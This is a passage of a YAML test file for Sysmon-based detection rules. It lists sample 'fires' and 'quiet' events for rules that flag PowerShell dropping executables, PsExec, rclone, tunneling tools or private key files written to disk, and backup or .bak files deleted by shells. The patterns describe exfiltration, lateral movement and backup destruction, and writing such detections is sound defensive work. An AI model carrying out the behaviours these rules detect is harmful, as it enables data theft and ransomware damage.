       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\Public\Modules\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\__PSScriptPolicyTest_a.ps1'}
- rule: PsExec, rclone, tunneling tool or private key file written to disk
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: System, TargetFilename: 'C:\Windows\PSEXESVC.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: System, TargetFilename: 'C:\Users\Public\Docker\rclone.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: System, TargetFilename: 'C:\Users\ann\AppData\Local\Docker\wsl\ext4.vhdx'}
- rule: Backup files deleted by a shell or script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 23, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe', TargetFilename: 'D:\Backup\a.vbk'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 23, Computer: ws1.example,
       Image: 'C:\Program Files\Veeam\a.exe', TargetFilename: 'D:\Backup\a.vbk'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 23, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\App\web.config.bak'}
- rule: File with a .bak extension deleted by a shell or script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 23, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\App\web.config.bak'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 23, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\App\a.log'}
